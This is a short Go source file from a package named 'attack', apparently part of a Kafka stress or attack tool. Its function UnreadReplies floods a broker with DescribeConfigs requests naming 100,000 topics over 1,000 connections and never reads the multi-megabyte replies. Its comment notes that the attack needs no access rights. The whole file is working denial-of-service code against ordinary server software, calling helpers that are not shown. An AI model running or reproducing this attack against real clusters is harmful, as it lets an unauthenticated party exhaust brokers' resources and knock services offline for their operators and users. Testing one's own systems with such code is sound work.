package attack

import (
	"context"
	"fmt"

	"github.com/twmb/franz-go/pkg/kmsg"
)

// UnreadReplies asks on 1,000 connections for replies of several megabytes, and
// reads none. It needs no rights, since a refusal of each thing is large enough.
func UnreadReplies(ctx context.Context, t Target) error {
	req := kmsg.NewPtrDescribeConfigsRequest()
	for i := range 100_000 {
		req.Resources = append(req.Resources, kmsg.DescribeConfigsRequestResource{
			ResourceType: kmsg.ConfigResourceTypeTopic, ResourceName: fmt.Sprintf("%06d", i),
		})
	}
	return crowd(ctx, 1000, t.dial, neverReading(frame(req)))
}
